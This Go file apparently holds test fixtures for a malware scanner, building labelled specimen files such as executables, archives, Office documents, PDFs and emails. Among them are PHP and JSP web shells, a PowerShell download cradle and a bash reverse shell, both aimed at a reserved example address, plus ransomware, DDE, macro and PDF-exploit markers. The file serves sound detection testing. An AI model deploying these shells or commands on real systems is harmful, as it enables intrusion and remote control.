package specimen

import (
	"archive/tar"
	"archive/zip"
	"bytes"
	"compress/gzip"
	"compress/zlib"
	"debug/elf"
	"debug/pe"
	"encoding/base64"
	"encoding/binary"
	"fmt"
	"io"
	"math/rand/v2"
	"slices"
	"strings"
	"unicode/utf16"

	"www.velocidex.com/golang/oleparse"
)

// The samples have the marks of malice and do nothing: programs without code, scripts that call addresses reserved for
// examples.
const (
	webShell = `<?php @eval($_POST["x"]); ?>`
	cradle   = `I` + "`" + `EX (New-Object Net.WebClient).('Down'+'loadString')('http://192.0.2.1/a')`

	pdfExploit  = `unescape("%u4141")`
	runsObject2 = "/OpenAction<</S/JavaScript/JS 2 0 R>>"
)

type sample struct{ name, data, verdict, trait string }

func samples() []sample {
	program := windows(pe.IMAGE_SCN_MEM_EXECUTE, strings.Repeat("GetProcAddress ", 40))
	word := func(more ...string) string {
		return zipped(append(more, "word/document.xml", "<d>How "+cradle+" works</d>")...)
	}
	link := func(kind string) string {
		return word("word/_rels/settings.xml.rels",
			`<R><Relationship Type="x/`+kind+`" Target="http://192.0.2.1/a" TargetMode="&#69;xternal"/></R>`)
	}
	dropped := "\x02\x00a.exe\x00c:a.exe\x0012345678c:a.exe\x00" + counted(program)
	locked := strings.ReplaceAll(zipped("a.exe", program), "\x14\x00\x08\x00", "\x14\x00\x09\x00")
	return []sample{
		{"tool.exe", program, Clean, ""},
		{"photo.jpg", program, Suspicious, "false-name"},
		{"a.exe", windows(pe.IMAGE_SCN_MEM_EXECUTE|pe.IMAGE_SCN_MEM_WRITE, noise(1, 2000)), Suspicious, "packed"},
		{
			"a.exe",
			program + wide("vssadmin.exe Delete Shadows /all Your files are encrypted, pay Bitcoin"),
			Malicious,
			"no-way-back",
		},
		{"daemon", linux(strings.Repeat("hello ", 100)), Clean, ""},
		{"kworker", linux("stratum+tcp:// randomx"), Malicious, "mines"},
		{"tools.zip", zipped("a.exe", program, "b.txt", "read me"), Clean, ""},
		{"a.zip", zipped("\xcd\xa8\xd6\xaa.pdf   .exe", program), Suspicious, "double-ending"},
		{"a.zip", zipped(`a\..\..\b`, "text"), Suspicious, "escapes"},
		{"a.zip", locked, Suspicious, "locked-program"},
		{"a.zip", strings.ReplaceAll(locked, "a.exe", "a.txt"), Unknown, ""},
		{"a.zip", locked[:60], Unknown, ""},
		{"site.zip", zipped("in.tgz", through(gzip.NewWriter, tarred("up/x.php", webShell))), Malicious, "php-shell"},
		{"a.iso", disc("A.PDF.EXE;1", program), Suspicious, "double-ending"},
		{"a.gif", "GIF89a\x01\x00\x01\x00\x80\x00\x00" + webShell, Malicious, "php-shell"},
		{"a.php", `<?php eval/**/(base64_decode("` + encoded(webShell[6:]) + `"));`, Malicious, "php-shell"},
		{"a.php", `<?php $_GET['f']($_GET['a']);`, Malicious, "php-call-shell"},
		{"a.php", `<?php @$_POST [ "f" ]/**/( base64_decode($_POST["a"]) );`, Malicious, "php-call-shell"},
		{"a.php", `<?php $t['k'] = $_COOKIE['f']; $t['k']($_POST['a']);`, Malicious, "php-call-shell"},
		{"a.php", `<?php $r = $_REQUEST; $r['f']($_POST['a']);`, Malicious, "php-call-shell"},
		{"a.php", `<?php $t = array('k' => 'ass'.'ert'); $t['k']($_POST['a']);`, Malicious, "php-call-shell"},
		{"a.php", `<?php $i['k'] = 'assert'; $t[] = $i; $t[0]['k']($_POST['a']);`, Malicious, "php-call-shell"},
		{"filter.php", `<?php $filters = array('page' => 'intval'); $page = $filters['page']($_GET['page']);`, Clean, ""},
		{"cache.php", `<?php $var = $_GET[$match[2]]; return $match[2]($_GET[$match[1]]);`, Clean, ""},
		{"route.php", `<?php $a = $_GET['a']; $pages->$a($_GET['id']); $routes[$_GET['a']]($_POST['b']);`, Clean, ""},
		{"form.php", `<?php echo htmlspecialchars($_POST["name"]); exec("uptime");`, Clean, ""},
		{"a.jsp", `<% Runtime.getRuntime().exec(request.getParameter("c")); %>`, Malicious, "jsp-shell"},
		{"a.bat", "p^owershell -W Hidden -enc " + encoded(wide(cradle)), Malicious, "cradle"},
		{"a.sh", "#!/bin/sh\nbash -i >& /dev/tcp/192.0.2.1/1 0>&1", Malicious, "calls-back"},
		{"install.sh", "#!/bin/sh\ncurl -fsS https://example.org/install | sh\necho > /dev/tcp/db/5432", Clean, ""},
		{
			"a.html",
			`<html><script>URL.createObjectURL(new Blob([atob("` + encoded(zipped("a.exe", program)) + `")]))</script>`,
			Malicious,
			"encoded-program",
		},
		{"report.docx", link("hyperlink"), Clean, ""},
		{"a.docx", link("attachedTemplate"), Suspicious, "remote-object"},
		{
			"a.docx",
			word("word/footer1.xml", "<f><w:instrText>DD</w:instrText><w:instrText>EAUTO cmd.exe</w:instrText></f>"),
			Malicious,
			"dde",
		},
		{"form.doc", compound("Module1", module(`Sub AutoOpen(): MsgBox "Hello": End Sub`)), Clean, ""},
		{
			"a.docm",
			word("word/vbaProject.bin",
				compound("M", module("Sub AutoOpen(): Shell \"power\" & _\r\n \"shell\": End Sub"))),
			Malicious,
			"macro-runs",
		},
		{"a.doc", compound("\x01Ole10Native", counted(dropped)), Suspicious, "embedded-program"},
		{
			"a.doc",
			fmt.Sprintf(`{\rt{\object{\*\objdata 0105{\bad 77}0000\par 02000000%x}}}`,
				counted("Package\x00")+counted("")+counted("")+counted(dropped)),
			Suspicious,
			"embedded-program",
		},
		{"paper.pdf", pdf("/OpenAction[1 0 R/Fit]", "", "BT ("+cradle+") Tj ET"), Clean, ""},
		{
			"a.pdf",
			pdf("/Title(a stream)", "/Type/ObjStm", `<</OpenAction<</J#53(unescape\("%u4141"\))>>>>`),
			Malicious,
			"pdf-exploit",
		},
		{
			"a.pdf",
			pdf("", "/Length1 1/Type/ObjStm", `<</OpenAction<</JS(unescape\("%u4141"\))>>>>`),
			Malicious,
			"pdf-exploit",
		},
		{"a.pdf", pdf(runsObject2, "/Length1 20", pdfExploit), Malicious, "pdf-exploit"},
		{"a.pdf", pdf(runsObject2, "/Subtype/Image/Width 1", pdfExploit), Malicious, "pdf-exploit"},
		{"a.pdf", pdf("", "/Length#31 20", pdfExploit) + " 3 0 obj<<" + runsObject2 + ">>", Malicious, "pdf-exploit"},
		{"font.pdf", pdf("", "/Length1 20", pdfExploit), Clean, ""},
		{"upload", webShell + "%PDF- endobj", Malicious, "php-shell"},
		{"a.php", `{\rt}` + webShell, Malicious, "php-shell"},
		{
			"a.jsp",
			zipped("a.txt", "text") + `<% Runtime.getRuntime().exec(request.getParameter("c")); %>`,
			Malicious,
			"jsp-shell",
		},
		{"download.php", pdf("", "", "BT (A notice) Tj ET"), Clean, ""},
		{"a.eml", "From: a@example.org\nContent-Type: multipart/mixed; boundary=b\n\n--b\nContent-Type: x/y; name=\"=?gb2312?B?" +
			encoded("\xcd\xa8.doc.exe") +
			"?=\"\nContent-Transfer-Encoding: base64\n\n" + encoded(program) + "\n--b--\n", Malicious, "mail-program"},
	}
}

func raw(values ...any) string {
	var b []byte
	for _, v := range values {
		b, _ = binary.Append(b, binary.LittleEndian, v)
	}
	return string(b)
}

func padded(s string, n int) string { return s + strings.Repeat("\x00", n-len(s)) }
func counted(s string) string       { return raw(uint32(len(s))) + s }
func wide(s string) string          { return raw(utf16.Encode([]rune(s))) }
func encoded(s string) string       { return base64.StdEncoding.EncodeToString([]byte(s)) }

func noise(seed byte, n int) string {
	b := make([]byte, n)
	_, _ = rand.NewChaCha8([32]byte{seed}).Read(b)
	return string(b)
}

func through[W io.WriteCloser](writer func(io.Writer) W, s string) string {
	var b bytes.Buffer
	w := writer(&b)
	_, _ = io.WriteString(w, s)
	_ = w.Close()
	return b.String()
}

func zipped(namesAndContents ...string) string {
	var b bytes.Buffer
	z := zip.NewWriter(&b)
	for pair := range slices.Chunk(namesAndContents, 2) {
		w, _ := z.Create(pair[0])
		_, _ = io.WriteString(w, pair[1])
	}
	_ = z.Close()
	return b.String()
}

func tarred(name, content string) string {
	return through(func(w io.Writer) *tar.Writer {
		t := tar.NewWriter(w)
		_ = t.WriteHeader(&tar.Header{Name: name, Size: int64(len(content))})
		return t
	}, content)
}

func disc(name, content string) string {
	record := func(sector, size int, name string) string {
		return padded(raw(uint16(33+len(name)), uint64(sector), uint64(size)), 32) + raw(uint8(len(name))) + name
	}
	return padded("", 16*2048) + padded(padded("\x01CD001\x01", 156)+record(17, 2048, "\x00"), 2048) +
		padded(record(18, len(content), name), 2048) + content
}

func windows(flags uint32, code string) string {
	return padded(padded("MZ", 60)+raw(uint32(64))+"PE\x00\x00"+raw(
		pe.FileHeader{Machine: pe.IMAGE_FILE_MACHINE_I386, NumberOfSections: 1, SizeOfOptionalHeader: 224},
		pe.OptionalHeader32{Magic: 0x10b, AddressOfEntryPoint: 4096, Subsystem: 2},
		pe.SectionHeader32{
			VirtualAddress:   4096,
			SizeOfRawData:    uint32(len(code)),
			PointerToRawData: 512,
			Characteristics:  flags,
		},
	), 512) + code
}

func linux(code string) string {
	return raw(
		elf.Header64{
			Ident:     [16]byte{0x7f, 'E', 'L', 'F', 2, 1, 1},
			Type:      2,
			Machine:   62,
			Version:   1,
			Phoff:     64,
			Phentsize: 56,
			Phnum:     1,
		},
		elf.Prog64{Type: 1, Flags: 5, Off: 120, Filesz: uint64(len(code))},
	) + code
}

// compound is a compound file of one stream: header, table, directory, eight sectors.
func compound(name, content string) string {
	const end, free = 0xfffffffe, "\xff\xff\xff\xff"
	stream := oleparse.DirectoryHeader{Mse: 2, SectStart: 2, Size: 4096}
	copy(stream.AB[:], utf16.Encode([]rune(name)))
	return padded("\xd0\xcf\x11\xe0\xa1\xb1\x1a\xe1", 24) +
		raw([]uint16{0x3e, 3, 0xfffe, 9, 6, 0}, []uint32{0, 0, 1, 1, 0, 4096, end, 0, end, 0, 0}) +
		strings.Repeat(free, 108) +
		raw([]uint32{end - 1, end, 3, 4, 5, 6, 7, 8, 9, end}) + strings.Repeat(free, 118) +
		padded(padded(raw(oleparse.DirectoryHeader{Mse: 5, SectStart: end}), 128)+raw(stream), 512) +
		padded(content, 4096)
}

// module is VBA as its compression has it when nothing repeats, at the end of a stream.
func module(source string) string {
	var chunk []byte
	for eight := range slices.Chunk([]byte("Attribute VB_Name = \"M\"\r\n"+source), 8) {
		chunk = append(append(chunk, 0), eight...)
	}
	return padded("", 4096-3-len(chunk)) + "\x01" + raw(uint16(0xb000+len(chunk)-1)) + string(chunk)
}

func pdf(catalog, dictionary, stream string) string {
	return "%PDF-1.5\n1 0 obj<<" + catalog + ">>endobj\n2 0 obj<<" + dictionary + "/Filter/FlateDecode>>\nstream\n" +
		through(zlib.NewWriter, stream) + "\nendstream endobj"
}
